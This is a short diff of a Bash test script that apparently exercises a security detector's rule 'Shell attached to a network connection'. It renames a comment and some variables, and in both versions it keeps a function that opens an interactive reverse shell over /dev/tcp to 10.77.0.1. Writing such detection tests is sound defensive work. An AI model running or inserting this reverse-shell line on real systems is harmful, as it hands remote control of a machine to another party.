@@ -1,4 +1,4 @@
-# A script waits for a port of another host, and asks for a page, with the redirections of bash.
+# A health check probes a remote port and fetches a page using Bash's /dev/tcp redirections.
 tolerated=Warning
 
 work() {
@@ -9,5 +9,5 @@ work() {
   nc -z 10.77.0.1 80
 }
 
-reported=('Shell attached to a network connection')
-intrude() { timeout 2 bash -c 'bash -i >&/dev/tcp/10.77.0.1/80 0>&1'; }
+expected_rules=('Shell attached to a network connection')
+attack() { timeout 2 bash -c 'bash -i >&/dev/tcp/10.77.0.1/80 0>&1'; }
